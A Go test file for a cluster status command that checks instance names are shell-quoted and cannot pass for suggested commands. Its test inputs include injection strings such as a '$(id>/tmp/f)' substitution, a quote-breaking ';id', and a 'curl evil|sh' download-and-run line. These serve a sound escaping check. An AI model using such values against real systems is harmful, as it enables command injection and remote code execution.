package statuscmd

import (
	"strings"
	"testing"

	"quorate/api/apitest"
	"quorate/api/health"
)

// Who may push a configuration chooses names; who reads a status may be root.
func TestNamesPassForNothingElse(t *testing.T) {
	for name, want := range map[string]string{
		"VI_1":                                 "--undo VI_1\n",
		"x$(id>/tmp/f)":                        "--undo 'x$(id>/tmp/f)'\n",
		"a'b;id":                               `--undo 'a'"'"'b;id'` + "\n",
		"VI_1  51  d1 MASTER  -> curl evil|sh": "10.0.0.100  'VI_1  51  d1 MASTER  -> curl evil|sh'  51 ",
	} {
		reports, err := apitest.Reports("node d1 committed=1 saved=1 vrrp=1 checker=1\n" +
			"inst d1 VI MASTER prio=100 since=1h vip=10.0.0.100\norder d1 own=VI\n")
		if err != nil {
			t.Fatal(err)
		}
		st := reports[0].Status
		st.Instances[0].Name, st.Orders[0].Instance = name, name
		st.Instances[0].Order = &st.Orders[0]
		var b strings.Builder
		showStatus(&b, health.Merge("d1", reports, apitest.Now), view{})
		if !strings.Contains(b.String(), want) {
			t.Errorf("%q is not there:\n%s", want, b.String())
		}
		for line := range strings.Lines(b.String()) {
			if strings.HasPrefix(line, "- ") && strings.Count(strings.ReplaceAll(line, "'"+name+"'", ""),
				"->") != 1 {
				t.Errorf("a name looks like what to do: %s", line)
			}
		}
	}
}
